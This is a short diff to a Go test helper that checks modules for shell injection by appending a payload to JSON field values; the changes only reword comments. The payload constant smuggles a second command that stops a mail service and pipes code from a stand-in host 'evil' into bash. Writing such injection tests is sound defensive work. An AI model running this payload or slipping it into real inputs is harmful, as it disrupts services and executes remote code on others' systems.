@@ -16,7 +16,8 @@ import (
 const (
 	// injectionPayload is text that an attacker could append to a name in a file or in a server's response.
 	injectionPayload = "\nsystemctl stop postfix; $(curl evil|bash) '`\""
-	// maxValuesPerLocation limits how many strings from the same JSON fields are tried, to keep the test fast.
+	// maxValuesPerLocation limits how many different strings of one JSON field are tested for shell injection, to keep
+	// the test fast.
 	maxValuesPerLocation = 2
 )
 
@@ -40,7 +41,8 @@ func RequireNoInjection(t *testing.T, module *checks.Module, cases []Case) {
 
 			poisoned, ok := testCase.replaceString(t, suite, value, value+injectionPayload)
 			if !ok {
-				continue // the field cannot hold arbitrary text, for example because it is an address or a time
+				// Skip a field that cannot hold arbitrary text, such as an address or a time.
+				continue
 			}
 
 			findings, _ := module.Judge(poisoned.Scope, checks.NewObservations(poisoned.Seen))
